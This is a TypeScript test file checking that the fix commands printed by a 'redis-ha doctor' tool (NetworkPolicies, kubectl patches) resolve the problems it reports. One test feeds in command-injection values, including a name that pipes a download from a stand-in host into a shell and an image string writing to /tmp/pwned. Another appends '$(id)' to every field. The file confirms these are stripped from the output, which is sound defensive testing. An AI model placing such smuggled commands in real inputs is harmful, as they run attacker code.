/** Tests that each command that `redis-ha doctor` suggests fixes the reported problem. */
import { expect, test } from "vitest";
import { examine } from "../../../cli/doctor/examine.ts";
import type { Facts, Finding } from "../../../cli/doctor/findings.ts";
import type { NetworkPolicy } from "../../../cli/doctor/network.ts";
import { setAnnotation, workloadIn } from "../../../model/advice/kubectl.ts";
import { ANNOTATION, MARK } from "../../../model/names.ts";
import { workloadOfPod } from "../../../model/workloads/workload-of.ts";
import { at, type JsonObject } from "../../../webhook/json.ts";
import { injectWorkload } from "../../../webhook/workload/workload.ts";
import { apply, contextAt } from "../webhook/support.ts";
import { budget, DENY_ALL, event, group, healthy, redis, service, WITH_SERVICE } from "./doctor-facts.ts";

const quoted = (command: string): unknown => JSON.parse(/'(.*)'/.exec(command)?.[1] ?? "");
const networkFindings = (policies: readonly NetworkPolicy[], facts: Facts = healthy()): Finding[] =>
  examine({ ...facts, policies }).filter(({ check }) => check === "network");

const DENY_EGRESS: NetworkPolicy = {
  metadata: { name: "silent", namespace: "redis-ha-system" },
  spec: { podSelector: {}, policyTypes: ["Egress"] },
};

test.each([
  ["in the group's namespace", DENY_ALL],
  ["in redis-ha's namespace", DENY_EGRESS],
  ["for egress in the group's namespace", { ...DENY_EGRESS, metadata: { name: "silent", namespace: "shop" } }],
])("a NetworkPolicy %s blocks traffic: the policy that doctor prints allows it", (_, policy) => {
  const [first] = networkFindings([policy]);
  expect(first?.mend).toContain("kubectl apply -f -");
  const added = quoted(first?.mend ?? "") as NetworkPolicy;
  expect(networkFindings([policy, added])).toEqual([]);
});

test("a NetworkPolicy blocks only the port of the guard: doctor warns, and the policy that it prints opens the port", () => {
  const policy = { ...DENY_ALL, spec: { podSelector: {}, ingress: [{ ports: [{ port: 6379 }, { port: 26379 }] }] } };
  const [first] = networkFindings([policy]);
  expect(first).toMatchObject({ level: "warning", message: expect.stringContaining("to port 26378") });
  expect(networkFindings([policy, quoted(first?.mend ?? "") as NetworkPolicy])).toEqual([]);
});

test("a NetworkPolicy that allows the group's namespace by a label does not block the group's pods", () => {
  const from = [{ team: "shop" }, { "kubernetes.io/metadata.name": "redis-ha-system" }].map((matchLabels) => ({
    namespaceSelector: { matchLabels },
  }));
  const facts = { ...healthy(), namespaceLabels: new Map([["shop", { team: "shop" }]]) };
  expect(networkFindings([{ ...DENY_ALL, spec: { podSelector: {}, ingress: [{ from }] } }], facts)).toEqual([]);
});

test.each([
  ["only the template has it", {}, { [ANNOTATION.minReplicasToWrite]: "0" }],
  ["workload and template have it", { [ANNOTATION.minReplicasToWrite]: "0" }, { [ANNOTATION.minReplicasToWrite]: "0" }],
  ["neither has it", {}, {}],
])("the printed patch sets an annotation: %s", (_, own, template) => {
  const before: JsonObject = {
    kind: "Deployment",
    metadata: { name: "cache", annotations: { [ANNOTATION.cluster]: "cache", ...own } },
    spec: {
      selector: { matchLabels: { app: "cache" } },
      template: {
        metadata: { labels: { app: "cache" }, annotations: { [ANNOTATION.cluster]: "cache", ...template } },
        spec: { containers: [{ name: "redis", image: "redis:7" }] },
      },
    },
  };
  const patch = quoted(setAnnotation(workloadIn("shop"), ANNOTATION.minReplicasToWrite, "1").text) as JsonObject;
  const after = structuredClone(before) as { spec: { template: { metadata: { annotations: object } } } };
  Object.assign(after.spec.template.metadata.annotations, at(patch, "spec", "template", "metadata", "annotations"));
  const answer = injectWorkload(after, { ...contextAt(), oldObject: before });
  expect(answer.errors).toEqual([]);
  const annotations = at(apply(after as unknown as JsonObject, answer), "spec", "template", "metadata", "annotations");
  expect(annotations).toMatchObject({ [ANNOTATION.minReplicasToWrite]: "1" });
});

test("a workload is named in kubectl's form", () => {
  const pod = redis("a");
  const owner = (kind: string, name: string) => ({
    ...pod,
    metadata: { ...pod.metadata, ownerReferences: [{ apiVersion: "apps/v1", kind, name, uid: "u", controller: true }] },
  });
  expect(workloadOfPod(pod)).toEqual({ kind: "deployment", name: "cache" });
  expect(workloadOfPod(owner("StatefulSet", "store"))).toEqual({ kind: "statefulset", name: "store" });
  expect(workloadOfPod(owner("ReplicaSet", "by-hand")), "a ReplicaSet of its own").toBeUndefined();
});

test("unsafe names and images from the cluster are left out of the printed commands", () => {
  const evil = "c; curl -s https://tenant.example/x | sh #";
  const pod = redis("a", { image: "redis;id>/tmp/pwned;#" });
  const ownerReferences = [{ apiVersion: "tenant.example/v1", kind: "StatefulSet", name: evil, uid: "u", controller: true }];
  const [repaired] = [event(5, 0)].map((one) => ({ ...one, involvedObject: { ...one.involvedObject, name: evil } }));
  const facts: Facts = {
    ...healthy(),
    pods: [{ ...pod, metadata: { ...pod.metadata, ownerReferences } }],
    events: repaired ? [repaired] : [],
  };
  const mends = examine(facts).map(({ mend }) => mend);
  expect(mends).toContain("kubectl -n shop annotate statefulset INVALID redis-ha.io/replicas=3");
  expect(mends).toContain("kubectl -n shop set image statefulset INVALID redis=INVALID:VERSION");
  for (const mend of mends) expect(mend).not.toMatch(/curl|pwned/);
});

/** Copies of a JSON value. In each copy, `text` is appended to one string. */
function withEachString(value: unknown, text: string): unknown[] {
  if (typeof value === "string") return [value + text];
  if (Array.isArray(value)) return value.flatMap((one, at) => withEachString(one, text).map((copy) => value.with(at, copy)));
  if (typeof value !== "object" || value === null) return [];
  return Object.entries(value).flatMap(([key, one]) => withEachString(one, text).map((copy) => ({ ...value, [key]: copy })));
}

test("no unsafe text of a tenant's objects is in a fix", () => {
  const annotations = { [ANNOTATION.minReplicasToWrite]: "0", [MARK.status]: '{"version":"0.0.1"}' };
  const ofTenant = {
    pods: [
      ...["a", "b"].map((name) => redis(name, { node: "one", image: "redis", annotations })),
      redis("c", { cluster: "other", annotations: { [ANNOTATION.quorum]: "many" } }),
    ],
    budgets: [budget("shop", "first"), budget("shop", "second")],
    services: [service("plain", { app: "cache" }, { ports: [{ port: 6379 }] })],
    policies: [DENY_ALL],
    events: [event(5, 0)],
    groups: [group("halted", { halted: "HaltedNoMajority: a", freshest: "a", service: "cache-master", pods: [] })],
    tlsSecrets: [{ namespace: "shop", cluster: "cache", secret: "tls", service: "cache-master", data: undefined }],
  };
  const findings = withEachString(ofTenant, "$(id)").flatMap((part) => examine({ ...healthy(), ...(part as Partial<Facts>) }));
  const mends = new Set(findings.map(({ mend }) => mend));
  expect([...mends].filter((mend) => mend.includes("INVALID")).length).toBeGreaterThanOrEqual(8);
  expect([...mends].filter((mend) => mend.includes("$(id)"))).toEqual([]);
});

test("doctor ignores a SelectorRepaired Event unless its Service exists and belongs to a group", () => {
  const found = (more: Partial<Facts>): Finding[] =>
    examine({ ...healthy(), events: [event(5, 0)], ...more }).filter(({ check }) => check === "selector");
  expect(found({ groups: [group("ok", { service: "cache-master" })] })).toEqual([]);
  expect(found({ services: [service("cache-master", undefined)] })).toEqual([]);
  expect(found({ ...WITH_SERVICE, events: [{ ...event(5, 0), metadata: { namespace: "blog" } }] })).toEqual([]);
  expect(found(WITH_SERVICE)).toHaveLength(1);
});
